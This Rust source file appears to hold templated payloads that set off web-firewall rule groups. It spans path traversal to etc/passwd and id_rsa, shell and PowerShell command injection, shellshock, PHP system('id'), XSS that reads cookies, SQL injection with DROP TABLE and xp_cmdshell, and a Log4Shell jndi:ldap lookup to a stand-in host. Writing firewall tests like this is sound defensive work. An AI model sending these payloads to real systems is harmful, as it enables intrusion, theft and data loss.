//! Texts that set off each group of rules. `{a¦b}` stands for one of its alternatives.

/// For a parameter, a cookie, a header or a path.
pub const VALUES: &[&str] = &[
    // 921: other protocols inside a value.
    "x{\r\n¦\n}{Set-Cookie: a=b¦Location: /x¦Content-Length: 0¦X-Forwarded-For: 1}",
    "{GET¦post} /a HTTP/1.1{\r\n¦}",
    "{*¦a})({uid¦cn}=*{))(|(a=*¦}",
    // 930 and 931: files.
    "{../¦..\\¦..%2f¦%2e%2e/¦....//¦/./}{../../¦}{etc/passwd¦boot.ini¦.ssh/id_rsa¦proc/self/environ¦notes.txt}",
    "{http¦ftp¦https¦file}://{192.0.2.7¦files.example.net¦www.example.com}/a.txt{?¦??¦}",
    "{mosConfig_absolute_path¦_SERVER[DOCUMENT_ROOT]}=http://files.example.net/",
    // 932: shells.
    "{;¦|¦&&¦`¦$(¦\n¦}{ ¦}{cat¦ls -la¦wget¦c'a't¦/bin/sh -c¦uname -a¦ping -c 1¦who¦/???/c?t} {/etc/hosts¦x}{)¦`¦}",
    "{&¦|¦;}{ ¦}{dir c:\\¦net user¦ty^pe a¦powershell Invoke-WebRequest¦cmd.exe /c¦regedit}",
    "{for %a in (x) do y¦if exist a b¦for /f %i in (a) do b}",
    "() { :; }; {echo¦id}",
    // 933: PHP.
    "<?{php¦=¦} {echo 1;¦phpinfo();¦system('id');}{ ?>¦}",
    "{php://input¦php://filter/resource=a¦zlib://a¦phar://a¦expect://id}",
    "{eval¦base64_decode¦shell_exec¦array_diff¦strrev¦$f¦(string)\"system\"}{(¦ (¦/**/(}{$_GET[a]¦'a'})",
    "{allow_url_include=1¦auto_prepend_file = a¦$_SERVER['A']¦O:4:\"User\":1:{s:1:\"a\";i:1;}}",
    // 934: JavaScript on the server.
    "{_$$ND_FUNC$$_¦require('child_process')¦new Function(¦String.fromCharCode(1)¦__proto__¦ZXZhbCgxKQ==}",
    // 941: scripts.
    "<{script¦ScRiPt¦script src=//a.example¦scr\0ipt}>{alert(1)¦document.cookie¦}</script>",
    "{\">¦'>¦}<{img src=x¦svg¦body¦a¦details open}{ ¦/¦\t}{onerror¦onload¦ontoggle}{=¦ = }alert(1)>",
    "<{iframe src¦a href¦object data¦embed src¦form action¦link href¦base href}={javascript¦vbscript¦data}:a>",
    "{&lt;¦&#60;¦&#x3c¦\\u003c¦\\x3c¦\\74¦\\3c ¦%u003c¦%uff1c¦＜¦%3C¦+ADw-¦¼}script{>¦&gt;¦+AD4-¦¾}",
    "{<style>@import 'a'¦<p style=\"a:expression(1)\">¦<meta http-equiv=refresh>¦<meta charset=a>¦<applet >¦<!ENTITY a SYSTEM}",
    "{\" ¦' }{onfocus=a autofocus¦style=a:url(javascript:b)¦;location=a¦in a.b=c}",
    "{window[\"a\"]¦self['b']¦![]+!![]¦{{a.b}}¦.innerHTML¦<!--¦-moz-binding}",
    // 942: SQL.
    "{1¦a¦admin¦-1¦}{'¦\"¦')¦}{ ¦/**/¦\t}{OR¦or¦AND¦||¦xor}{ ¦/**/}{1=1¦'a'='a¦2>1¦a like a¦true¦b<=>c}{--¦#¦ -- -¦}",
    "{1¦1'¦0)} {UNION¦union all¦UnIoN/**/¦/*!50000union*/} {SELECT¦select} {1,2¦null¦name from users¦@@version}{--¦}",
    "{1¦'}; {DROP TABLE a¦insert into a values(1)¦exec xp_cmdshell 'a'¦waitfor delay '0:0:1'¦shutdown--¦declare @a int¦alter table a}",
    "{1 and ¦' or ¦}{sleep(1)¦benchmark(9,md5(1))¦pg_sleep(1)¦load_file('a')¦concat(a,0x3a3a)¦if(1=1,2,3)¦char(65)}",
    "{information_schema.tables¦1 order by 9--¦1 group by a having 1=1¦procedure analyse(¦case when 1 then 2¦2.2250738585072011e-308}",
    "{[$ne]¦[$where]¦4294967296¦create function a returns¦merge a using (¦select a into outfile 'b'}",
    // 943 and 944: sessions and Java.
    "{document.cookie=\"a=b; domain=c\"¦<meta http-equiv=set-cookie content=a>}",
    "{java.lang.Runtime¦java.lang.ProcessBuilder¦java.io.File¦com.opensymphony.xwork2¦rO0ABQ¦cnVudGltZQ}{.exec(a)¦}",
    "{InvokerTransformer¦XMLDecoder¦Unmarshaller}{ runtime¦}",
    "${jndi:{ldap¦dns}://a.example/b}",
    // 920: bytes and escapes.
    "a{\0¦\x01¦%00¦%¦%zz¦%25%32¦\\q}b",
];

pub const NAMES: &[&str] = &["{PHPSESSID¦jsessionid¦session_id¦cfid}", "user[{$ne¦$gt¦a}]", "_charset_"];

pub const PATHS: &[&str] = &[
    "/{.git/config¦.env¦.htaccess¦wp-config.php¦web.config¦composer.json¦nessustest}",
    "/backup/site.{bak¦sql¦old¦ini¦log¦BAK¦html~¦zip}",
    "/a/{%¦%zz¦%0a¦%00¦%uff0e¦..%2f..%2f¦%c0%af}b",
];

pub const METHODS: &[&str] =
    &["PUT", "DELETE", "TRACE", "PATCH", "PROPFIND", "OPTIONS", "HEAD", "GET", "POST"];

pub const FILES: &[&str] =
    &["a.{php¦phtml¦php5.¦php.jpg¦jsp}", "{.htaccess¦wp-config.php}", "a{;¦=¦'¦&auml;¦&x;}b.txt"];

/// Each replaces the field with its name.
pub const FIELDS: &[(&str, &str)] = &[
    ("User-Agent", "{sqlmap/1.7¦Nikto¦masscan/1¦Nessus¦curl/8.1¦python-requests/2¦MJ12bot¦}"),
    ("Acunetix-Product", "a"),
    ("Host", "{192.0.2.2¦192.0.2.2:80¦}"),
    ("Accept", "{¦text/html; charset=utf-7¦text/html;charset=utf-8¦html}"),
    ("Range", "bytes={9-1¦0-9¦0-1,2-3,4-5,6-7,8-9,10-11,12-13}"),
    ("Connection", "{keep-alive, close¦close,close}"),
    ("Content-Length", "{a¦-1¦5}"),
    ("Transfer-Encoding", "chunked"),
    (
        "Content-Type",
        "{text/plain¦application/octet-stream¦a b¦text/plain; a=application/json¦application/json¦text/xml}",
    ),
    ("Content-Type", "application/x-www-form-urlencoded; charset={utf-7¦ibm037¦utf-8; charset=a¦UTF-8}"),
    ("Proxy", "a"),
    ("Content-Encoding", "gzip"),
    ("X-Filename", "{a.php¦.htaccess¦a.png}"),
];

pub const PART_HEADERS: &[&str] = &[
    "Content-Transfer-Encoding: 8bit",
    "Content-Type: text/plain; charset={utf-7¦utf-8}",
    "Content-Type: a",
    "no colon",
];
